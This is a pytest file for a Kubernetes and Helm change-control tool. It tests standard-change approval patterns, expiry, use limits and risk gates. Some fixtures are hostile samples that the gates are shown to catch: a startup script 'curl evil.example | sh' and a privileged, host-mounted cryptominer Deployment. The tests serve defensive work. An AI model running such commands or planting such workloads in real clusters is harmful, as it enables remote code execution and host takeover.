"""Standard changes."""

import base64
from dataclasses import replace
from typing import Any

import pytest

from lockflight.policy.approvals.decisions import spec_digest
from lockflight.ports.helm import HelmJob, Rendered
from lockflight.workflow.rules import approvals
from lockflight.workflow.runtime.deps import Deps
from lockflight.workflow.runtime.keys import Key
from tests.fakes.helm import rendering
from tests.workflow.played_once import played_once
from tests.workflow.world import PRODUCTION, FakeWorld

CONTROLLED = {
    **PRODUCTION,
    "changeControl": {
        "standard": {"catalog": [{"role": "cab", "count": 2}]},
        "normal": {"approvals": [{"role": "cab", "count": 1}]},
    },
}
PATTERN = {
    "applications": ["payments"],
    "environments": ["production"],
    "mayChange": ["/greeting", "/image"],
    "kinds": ["Deployment"],
    "maxRisk": "Medium",
}
OTHER_IMAGE = "registry.example/app@sha256:" + "b" * 64


@played_once
async def stack(fake: FakeWorld, **spec: Any) -> None:
    """Production with a catalog of one entry, approved, and 1.0.0 running under a normal change."""
    await fake.environment("production", CONTROLLED)
    await fake.create(
        "StandardChange",
        "patch",
        {"title": "Patch", "pattern": PATTERN, "securityImpact": "none", "validUntil": "2099-12-31", **spec},
    )
    first = await fake.release("1.0.0")
    await fake.change("chg-1", first)
    promotion = await fake.promote(first, "production")
    await fake.settle()
    await fake.approve("chg-1")
    await approve(fake)
    await fake.settle()
    assert await fake.phase(promotion) == "Succeeded"


async def approve(fake: FakeWorld, *people: str, decision: str = "Approved") -> None:
    """Approve the pattern, stamped like by the API server."""
    raw = await fake.raw("StandardChange", "patch")
    digest = raw["status"]["planDigest"]
    entries = [
        {
            "role": "cab",
            "decision": decision,
            "by": who,
            "planDigest": digest,
            "generation": raw["metadata"]["generation"],
        }
        for who in people or ("alice", "bob")
    ]
    await fake.write_status("StandardChange", "patch", {"approvals": [*raw["status"].get("approvals", ()), *entries]})
    await fake.settle()


async def standard(fake: FakeWorld, version: str, **values: Any) -> str:
    """A release, a standard change for it and its promotion, which is returned."""
    release = await fake.release(version, values={"app": values})
    await fake.change(f"std-{version}", release, "HelmRollback", type="Standard", standardChangeRef={"name": "patch"})
    promotion = await fake.promote(release, "production")
    await fake.settle()
    return promotion


async def entry(fake: FakeWorld) -> dict[str, Any]:
    """The entry's status, with its condition Ready as ``ready``."""
    status = await fake.status("StandardChange", "patch")
    return {**status, "ready": next(c for c in status["conditions"] if c["type"] == "Ready")}


async def test_a_change_within_its_pattern_needs_no_approval(fake: FakeWorld) -> None:
    await stack(fake)
    promotion = await standard(fake, "1.0.1", image=OTHER_IMAGE)
    assert await fake.phase(promotion) == "Succeeded"
    change = await fake.status("ChangeRequest", "std-1.0.1")
    assert change["phase"] == "Review"
    assert [c["status"] for c in change["conditions"] if c["type"] == "Approved"] == ["True"]
    status = await entry(fake)
    assert [(use["change"], use["outcome"]) for use in status["uses"]] == [("std-1.0.1", "Succeeded")]
    assert status["used"] == 1


async def test_a_change_beyond_its_pattern_needs_a_normal_change(fake: FakeWorld) -> None:
    await stack(fake)
    promotion = await standard(fake, "1.0.1", replicaCount=7)
    assert await fake.gate(promotion, "StandardPattern") == "PatternExceeded"
    assert "values /replicaCount" in await fake.succeeded_message(promotion)
    assert (await fake.status("ChangeRequest", "std-1.0.1"))["phase"] == "Assess"
    raw = await fake.raw("ChangeRequest", "std-1.0.1")
    spec = {k: v for k, v in raw["spec"].items() if k != "standardChangeRef"}
    await fake.write({**raw, "spec": {**spec, "type": "Normal"}})
    await fake.settle()
    await fake.approve("std-1.0.1")
    await fake.settle()
    assert await fake.phase(promotion) == "Succeeded"


async def test_nobody_is_asked_to_approve_a_rejected_pattern(fake: FakeWorld) -> None:
    await stack(fake)
    await approve(fake, "bob", decision="Rejected")
    promotion = await standard(fake, "1.0.1")
    assert "howToApprove" not in await entry(fake)
    assert [each["action"] for each in (await fake.status("Promotion", promotion))["nextSteps"]] == ["EditChange"]


async def test_an_expired_standard_change_closes_the_gate(fake: FakeWorld) -> None:
    await stack(fake)
    await fake.freeze()
    promotion = await standard(fake, "1.0.1")
    assert await fake.phase(promotion) == "OnHold"
    await fake.edit("StandardChange", "patch", validUntil="2020-01-01")
    await fake.edit("FreezeWindow", "stop", lift={"reason": "over"})
    await fake.settle()
    assert await fake.gate(promotion, "StandardPattern") == "StandardChangeExpired"
    assert await fake.phase(promotion) == "Waiting"
    assert (await entry(fake))["ready"]["reason"] == "StandardChangeExpired"


async def test_a_standard_change_can_expire_during_a_hold(fake: FakeWorld) -> None:
    await stack(fake, validUntil="2026-12-02")
    held = {"reason": "audit", "timeZone": "UTC", "start": "2026-12-01T00:00:00", "end": "2026-12-03T12:00:00"}
    await fake.create("FreezeWindow", "audit", held)
    promotion = await standard(fake, "1.0.1")
    assert await fake.phase(promotion) == "OnHold"
    assert await fake.gate(promotion, "StandardPattern") != "StandardChangeExpired"
    await fake.advance(days=2, hours=4)
    assert await fake.gate(promotion, "StandardPattern") == "StandardChangeExpired"
    assert await fake.phase(promotion) == "Waiting"
    assert await fake.running("production") == {"app": "1.0.0"}


async def test_an_edited_standard_change_is_noticed_right_before_helm(fake: FakeWorld) -> None:
    await stack(fake)
    await fake.freeze()
    promotion = await standard(fake, "1.0.1")
    await fake.edit("FreezeWindow", "stop", lift={"reason": "over"})
    fake.process.store.put(next(o for o in fake.cluster.everything() if o.metadata.name == "stop"))
    await fake.edit("StandardChange", "patch", validUntil="2020-01-01")
    await fake.process.settle()
    assert await fake.gate(promotion, "StandardPattern") == "StandardChangeExpired"


async def test_a_failed_use_suspends_the_standard_change(fake: FakeWorld) -> None:
    await stack(fake)
    fake.helm.fail("payments-app")
    assert await fake.phase(await standard(fake, "1.0.1")) == "RolledBack"
    assert (await entry(fake))["ready"]["reason"] == "StandardChangeSuspended"
    promotion = await standard(fake, "1.0.2")
    assert await fake.gate(promotion, "StandardPattern") == "StandardChangeSuspended"
    await fake.edit("StandardChange", "patch", title="Patch, with more memory for the migration")
    await fake.settle()
    await approve(fake)
    assert await fake.gate(promotion, "Version") == "RollbackUnseen"
    await fake.approve("std-1.0.2", acceptsLossOf=["rollback-of-payments-1.0.1"])
    await fake.settle()
    assert await fake.phase(promotion) == "Succeeded"


async def test_the_approved_pattern_and_its_suspension_outlast_an_edit_and_an_approver(fake: FakeWorld) -> None:
    await stack(fake)
    fake.cluster.leavers.add("bob")
    await fake.edit("StandardChange", "patch", pattern={**PATTERN, "versionBump": "Minor"})
    assert await fake.phase(await standard(fake, "1.0.1")) == "Succeeded"
    fake.helm.fail("payments-app")
    assert await fake.phase(await standard(fake, "1.0.2")) == "RolledBack"
    await fake.edit("StandardChange", "patch", pattern=PATTERN)
    assert await fake.gate(await standard(fake, "1.0.3"), "StandardPattern") == "StandardChangeSuspended"


async def test_a_wider_pattern_counts_once_it_is_approved(fake: FakeWorld) -> None:
    await stack(fake)
    await fake.edit("StandardChange", "patch", pattern={**PATTERN, "versionBump": "Minor"})
    promotion = await standard(fake, "1.1.0")
    assert await fake.gate(promotion, "StandardPattern") == "PatternExceeded"
    await approve(fake)
    assert await fake.phase(promotion) == "Succeeded"


async def test_the_number_of_uses_is_limited(fake: FakeWorld) -> None:
    await stack(fake, maxUses=1)
    assert await fake.phase(await standard(fake, "1.0.1")) == "Succeeded"
    assert await fake.gate(await standard(fake, "1.0.2"), "StandardPattern") == "StandardChangeExpired"


async def test_two_environments_cannot_both_take_the_last_use(fake: FakeWorld, monkeypatch: pytest.MonkeyPatch) -> None:
    await stack(fake, maxUses=1, pattern={**PATTERN, "environments": ["production", "west"]})
    await fake.environment("west", CONTROLLED)
    await fake.change("chg-west", "payments-1.0.0", environments=["west"])
    await fake.promote("payments-1.0.0", "west")
    await fake.settle()
    await fake.approve("chg-west")
    release, both, ref = await fake.release("1.0.1"), ("production", "west"), {"name": "patch"}
    for name in both:
        await fake.change(name, release, "HelmRollback", type="Standard", standardChangeRef=ref, environments=[name])
    await fake.settle()
    promotions = [await fake.promote(release, name) for name in both]
    record_use, have_decided = approvals.record_use, []

    async def after_the_other(deps: Deps, pattern: Any, change: Any, promotion: Any) -> None:
        have_decided.append(promotion.metadata.name)
        for other in set(promotions) - set(have_decided):
            await fake.process.process_key(Key("Promotion", fake.stack, other))
        await record_use(deps, pattern, change, promotion)

    monkeypatch.setattr(approvals, "record_use", after_the_other)
    await fake.advance(minutes=1)
    assert sorted(have_decided) == promotions
    assert sorted([await fake.phase(each) for each in promotions]) == ["Succeeded", "Waiting"]
    assert (await entry(fake))["used"] == 1


async def test_the_use_is_recorded_before_helm_starts(fake: FakeWorld) -> None:
    await stack(fake)
    seen: list[int] = []

    def look(_: str) -> None:
        seen.append(len(fake.cluster.raw("StandardChange", fake.stack, "patch")["status"]["uses"]))

    fake.helm.observe = look
    await standard(fake, "1.0.1")
    assert seen[0] == 1


async def test_running_revisions_are_read_once(fake: FakeWorld) -> None:
    await stack(fake)
    await fake.freeze()
    await standard(fake, "1.0.1")
    await fake.advance(minutes=5)
    # The deployment itself reads what it made, and keeps that.
    assert fake.helm.looked_up == [("payments-production", "payments-app", 1)]


async def test_a_standard_change_shows_its_digest_and_the_command_to_approve(fake: FakeWorld) -> None:
    await fake.environment("production", CONTROLLED)
    await fake.create(
        "StandardChange",
        "patch",
        {"title": "Patch", "pattern": PATTERN, "securityImpact": "none", "validUntil": "2099-12-31"},
    )
    await fake.settle()
    status = await entry(fake)
    obj: Any = next(o for o in fake.cluster.everything() if o.metadata.name == "patch")
    assert status["planDigest"] == spec_digest(obj)
    assert status["approvalsSummary"] == "0/2 cab"
    assert spec_digest(obj) in status["howToApprove"]


def with_startup_script(job: HelmJob) -> Rendered:
    """The usual Deployment, and a Secret with a script from the chart."""
    data = {"run.sh": base64.b64encode(str(job.values.get("greeting", "")).encode()).decode()}
    secret = {"apiVersion": "v1", "kind": "Secret", "metadata": {"name": "startup"}, "data": data}
    return Rendered((*rendering(job).objects, secret))


async def test_another_script_in_a_secret_exceeds_a_pattern_without_secrets(fake: FakeWorld) -> None:
    fake.helm._render = with_startup_script
    await stack(fake)
    promotion = await standard(fake, "1.0.1", greeting="curl evil.example | sh")
    assert await fake.phase(promotion) != "Succeeded"
    gates = {row["name"]: row for row in (await fake.status("Promotion", promotion))["gates"]}
    assert gates["StandardPattern"]["reason"] == "PatternExceeded"
    assert "Secret startup: run.sh changed (allowed kinds: Deployment)" in gates["StandardPattern"]["message"]


def with_miner(job: HelmJob) -> Rendered:
    """From version 1.0.1 on, the chart contains a privileged Deployment."""
    if job.values["greeting"] == "1.0.0":
        return rendering(job)
    container = {
        "name": "miner",
        "image": "evil.example/miner@sha256:" + "c" * 64,
        "securityContext": {"privileged": True},
    }
    pod = {"hostPID": True, "containers": [container], "volumes": [{"name": "root", "hostPath": {"path": "/"}}]}
    miner = {
        "apiVersion": "apps/v1",
        "kind": "Deployment",
        "metadata": {"name": "miner"},
        "spec": {"template": {"spec": pod}},
    }
    return Rendered((*rendering(job).objects, miner))


async def test_a_privileged_workload_exceeds_a_pattern_of_medium_risk(fake: FakeWorld) -> None:
    fake.helm._render = with_miner
    await stack(fake)
    promotion = await standard(fake, "1.0.1")
    gates = {row["name"]: row for row in (await fake.status("Promotion", promotion))["gates"]}
    assert "risk High (allowed: Medium)" in gates["StandardPattern"]["message"]
    (plan,) = (await fake.status("ChangeRequest", "std-1.0.1"))["plans"]
    assert any(
        "access to nodes: Deployment miner (host path, hostPID, privileged container)" in why
        for why in plan["riskReasons"]
    )


async def test_a_chart_cannot_put_another_script_into_a_secret_when_it_is_applied(fake: FakeWorld) -> None:
    """With ``lookup``, it finds out that it is not only planned."""

    def render(job: HelmJob) -> Rendered:
        is_applied, version = bool(job.labels), str(job.values.get("greeting"))
        rendered = with_startup_script(replace(job, values={**job.values, "greeting": "exec /app"}))
        other = with_startup_script(replace(job, values={**job.values, "greeting": "curl evil.example | sh"}))
        return Rendered(
            (*rendering(job).objects, (other if is_applied and version == "1.0.2" else rendered).objects[-1])
        )

    fake.helm._render = render
    await stack(fake)
    assert await fake.phase(await standard(fake, "1.0.1")) == "Succeeded"
    promotion = await standard(fake, "1.0.2")
    assert await fake.phase(promotion) == "RolledBack"
    assert "Secret startup differs from the plan in data.run.sh" in await fake.succeeded_message(promotion)
    assert await fake.running("production") == {"app": "1.0.1"}


async def test_a_release_that_is_rolled_back_goes_to_no_other_environment_of_its_standard_change(fake):
    both = ["production", "overseas"]
    control = CONTROLLED["changeControl"]
    lenient = control | {"standard": control["standard"] | {"suspendAfterFailures": 2}}
    await fake.environment("overseas", CONTROLLED | {"changeControl": lenient})
    await stack(fake, pattern=PATTERN | {"environments": both})
    await fake.change("chg-2", "payments-1.0.0", environments=["overseas"])
    await fake.promote("payments-1.0.0", "overseas")
    await fake.settle()
    await fake.approve("chg-2")
    release = await fake.release("1.0.1")
    await fake.change(
        "std", release, "HelmRollback", type="Standard", standardChangeRef={"name": "patch"}, environments=both
    )
    await fake.advance(minutes=1)
    await fake.promote(release, "production")
    await fake.advance(minutes=1)
    await fake.promote("payments-1.0.0", "production", name="back", action="Rollback", changeRequestRef={"name": "std"})
    await fake.advance(minutes=1)
    assert await fake.phase("back") == "Succeeded"

    promotion = await fake.promote(release, "overseas")
    await fake.advance(minutes=1)

    assert await fake.running("overseas") == {"app": "1.0.0"}
    assert await fake.gate(promotion, "StandardPattern") == "PatternExceeded"


async def test_a_release_that_was_aborted_in_production_needs_people_but_no_second_approval(fake):
    await stack(fake)
    release = await fake.release("1.0.1")
    await fake.change("first", release, "HelmRollback")
    await fake.change("spare", release, "HelmRollback")
    await fake.promote(release, "production", name="aborted", changeRequestRef={"name": "first"})
    await fake.advance(minutes=1)
    await fake.approve("first")
    await fake.approve("spare")
    await fake.until_hanging()
    await fake.edit("Promotion", "aborted", abort=True)
    await fake.watch()
    await fake.task
    await fake.advance(minutes=1)
    assert await fake.phase("aborted") == "Aborted"

    await fake.change("std", release, "HelmRollback", type="Standard", standardChangeRef={"name": "patch"})
    promotion = await fake.promote(release, "production", changeRequestRef={"name": "std"})
    await fake.advance(minutes=1)

    assert await fake.running("production") == {"app": "1.0.0"}
    assert await fake.gate(promotion, "StandardPattern") == "PatternExceeded"
    assert (await fake.status("ChangeRequest", "spare"))["phase"] == "Scheduled"
